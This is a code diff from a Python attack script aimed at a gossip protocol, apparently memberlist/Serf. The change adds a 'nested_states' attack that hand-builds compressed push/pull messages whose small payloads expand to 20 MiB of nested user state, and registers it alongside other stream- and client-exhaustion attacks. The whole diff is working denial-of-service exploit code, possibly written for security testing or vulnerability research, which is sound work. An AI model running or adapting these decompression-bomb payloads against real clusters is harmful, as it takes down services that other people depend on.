@@ -46,8 +46,13 @@ class Target:
 
 def expanding_streams(target: Target, until: float) -> None:
     """100 gossip streams, each with 20 kB that expand to 20 MiB of user state."""
-    content = msgpack.packb({"Algo": 0, "Buf": lzw_run(_announced_state(), USER_STATE)}, use_bin_type=False)
-    hold(target.gossip, 100, bytes((MessageType.COMPRESS,)) + content, until)
+    hold(target.gossip, 100, _expanding_state(b""), until)
+
+
+def nested_states(target: Target, until: float) -> None:
+    """30 such streams, each with the 20 MiB in the innermost list of Serf's state."""
+    event = b"\xdb" + (USER_STATE - 100).to_bytes(4, "big")
+    hold(target.gossip, 30, _expanding_state(b"\x02" + b"\x81\xa6Events\x91" * 2 + event), until)
 
 
 def unfinished_streams(target: Target, until: float) -> None:
@@ -121,6 +126,7 @@ ATTACKS: Final[dict[str, Callable[[Target, float], None]]] = {
     attack.__name__: attack
     for attack in (
         expanding_streams,
+        nested_states,
         unfinished_streams,
         idle_streams,
         idle_clients,
@@ -140,6 +146,12 @@ ATTACKS: Final[dict[str, Callable[[Target, float], None]]] = {
 def _announced_state() -> bytes:
     """Return the start of a push/pull without members that announces `USER_STATE` bytes of user state."""
     return b"\x06\x83\xa4Join\xc2\xa5Nodes\x00\xacUserStateLen" + pack(USER_STATE)
+
+
+def _expanding_state(start: bytes) -> bytes:
+    """Return a compressed push/pull whose user state consists of `start` and zeros."""
+    content = {"Algo": 0, "Buf": lzw_run(_announced_state() + start, USER_STATE)}
+    return bytes((MessageType.COMPRESS,)) + pack(content)
 
 
 def compound(parts: list[bytes]) -> bytes:
